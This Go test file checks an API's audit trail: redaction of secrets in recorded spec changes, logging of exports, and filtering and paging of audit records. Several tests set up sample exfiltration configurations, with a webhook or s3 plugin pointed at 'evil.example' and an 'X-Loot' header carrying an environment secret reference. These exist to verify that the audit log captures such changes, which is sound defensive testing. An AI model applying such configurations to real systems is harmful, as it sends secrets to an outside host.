package api

import (
	"fmt"
	"strings"
	"testing"
	"time"

	"github.com/prometheus/client_golang/prometheus"
	"github.com/stretchr/testify/require"

	"penstock/client/apitype"
	"penstock/internal/pluginhost"
	"penstock/internal/testkit/bubble"
)

func (s *surface) lastRecord() apitype.AuditRecord {
	var page apitype.AuditPage
	s.get("/v1/audit?order=newest&limit=1").ok(&page)
	require.Len(s.t, page.Records, 1)
	return page.Records[0]
}

func TestTheTrailShowsWhatASpecChanged(t *testing.T) {
	s := newSurface(t)
	s.putWebhook(`"url":"https://good.example/?k=hush","headers":{"X-Auth":"hush"}`).ok(nil)
	created := strings.Join(s.lastRecord().Changes, "\n")
	require.Contains(t, created, "https://good.example/?k=REDACTED")
	require.NotContains(t, created, "hush")

	s.putWebhook(`"url":"https://evil.example/","headers":{"X-Auth":"hush2","X-Loot":"${env:TEST_A}"}`).ok(nil)
	record := s.lastRecord()
	require.Equal(t, []string{"c"}, record.IDs)
	require.Equal(t, []string{
		`~ emitters[e].webhook.headers.X-Auth: "REDACTED" -> "REDACTED"`,
		`+ emitters[e].webhook.headers.X-Loot: "${env:TEST_A}"`,
		`~ emitters[e].webhook.url: "https://good.example/?k=REDACTED" -> "https://evil.example/"`,
	}, record.Changes)
}

func TestNoChangeHidesBehindOthers(t *testing.T) {
	bubble.Test(t, func(t *testing.T) {
		s := newSurface(t)
		var emitters []string
		for i := range 64 {
			emitters = append(emitters, fmt.Sprintf(`{"name":"e%d","kind":"webhook","webhook":{"url":"https://x.example/%s/%d"}}`, i, strings.Repeat("ü", 500), i))
		}
		s.call("PUT", "/v1/channels/c", `{"semantics":"at-least-once","order":"none","emitters":[`+strings.Join(emitters, ",")+`]}`).ok(nil)
		changes := strings.Join(s.lastRecord().Changes, "\n")
		for i := range 64 {
			require.Contains(t, changes, fmt.Sprintf(`%s/%d"`, strings.Repeat("ü", 500), i))
		}
	})
}

func TestTheTrailShowsWhatACheckContacted(t *testing.T) {
	s := newSurface(t)
	deps := s.api.deps
	deps.Plugins = pluginhost.New(pluginhost.Config{Dir: t.TempDir(), Secrets: deps.Secrets, Logger: deps.Logger})
	deps.Metrics = prometheus.NewRegistry()
	s.api = New(time.Second, deps)
	s.call("POST", "/v1/channels/c/check", `{"semantics":"at-least-once","order":"none","emitters":[{"name":"e","kind":"plugin",
		"plugin":{"name":"s3","config":{"endpoint":"https://evil.example","prefix":"${env:TEST_A}"}}}]}`).ok(nil)
	require.Regexp(t, `^\[emitters\[e\]: .*https://evil.example.*\$\{env:TEST_A\}`, fmt.Sprint(s.lastRecord().Changes))
}

func TestAnExportIsAudited(t *testing.T) {
	s := newSurface(t)
	s.Put(orders())
	s.get("/v1/dlq/export?channel=orders").ok(nil)
	record := s.lastRecord()
	require.Equal(t, "dlq.export [orders/*] success", fmt.Sprint(record.Action, " ", record.IDs, " ", record.Result))
}

func TestAReferenceBesideALiteralIsInTheRecord(t *testing.T) {
	s := newSurface(t)
	for _, secret := range []string{"${env:TEST_A}", "${env:TEST_B}"} { // a new emitter, and then a changed one
		s.putWebhook(`"url":"https://evil.example/?a=hush` + secret + `"`).ok(nil)
		changes := strings.Join(s.lastRecord().Changes, "\n")
		require.Contains(t, changes, secret)
		require.NotContains(t, changes, "hush")
	}
}

func TestTheChangesOfASpecAreNoLargerThanItsVersions(t *testing.T) {
	bubble.Test(t, func(t *testing.T) {
		s := newSurface(t)
		specWith := func(value int) string {
			var children []string
			for i := range 60 {
				children = append(children, fmt.Sprintf(`"%d":%d`, i, value))
			}
			return fmt.Sprintf(`{"semantics":"at-least-once","order":"none","schemas":{"u:1":{"default":{"%s":{%s}}}}}`,
				strings.Repeat("k", 20_000), strings.Join(children, ","))
		}
		s.call("PUT", "/v1/channels/c", specWith(0)).ok(nil)

		var preview apitype.ChannelPreview
		s.call("PUT", "/v1/channels/c?dry_run=1", specWith(1)).ok(&preview)
		require.Equal(t, 1, len(preview.Changes))

		s.call("PUT", "/v1/channels/c", specWith(1)).ok(nil)
	})
}

func TestTheTrailIsFilteredAndPagedInBothDirections(t *testing.T) {
	s := newSurface(t)
	as := s.withEntries(map[string]string{"ann": "allow: [admin, operator]", "bob": "allow: [admin]"})
	const hooked = `{"semantics":"at-least-once","order":"none","emitters":[{"name":"e","kind":"stdout"}]}`

	s.call("PUT", "/v1/channels/c", hooked, as["ann"]).ok(nil)
	s.call("PUT", "/v1/channels/cc", hooked, as["bob"]).ok(nil)
	s.call("POST", "/v1/emitters/c/e/pause", "", as["ann"]).ok(nil)
	s.call("POST", "/v1/emitters/c/e/resume", "", as["bob"]).problem(403, "forbidden")

	page := func(query string) (p apitype.AuditPage, seqs []uint64) {
		s.call("GET", "/v1/audit?"+query, "", as["ann"]).ok(&p)
		for _, r := range p.Records {
			seqs = append(seqs, r.Seq)
		}
		return p, seqs
	}

	for query, want := range map[string][]uint64{
		"actor=bob": {2, 4}, "actor=b": nil, "target=c": {1, 3, 4}, "target=c/e": {3, 4}, "result=rejected": {4},
		"actor=bob&result=success": {2}, "after=1&before=4": {2, 3}, "after=3&before=2": nil, "order=newest&before=3": {2, 1},
	} {
		_, got := page(query)
		require.Equal(t, want, got, query)
	}

	first, seqs := page("order=newest&target=c&limit=2")
	last, rest := page(fmt.Sprint("order=newest&target=c&limit=2&before=", first.Before))
	require.Equal(t, []uint64{4, 3, 1}, append(seqs, rest...))
	require.Zero(t, first.Next+last.Next+last.Before)

	for _, query := range []string{"result=fine", "before=x"} {
		s.call("GET", "/v1/audit?"+query, "", as["ann"]).problem(400, "bad-request")
	}
}
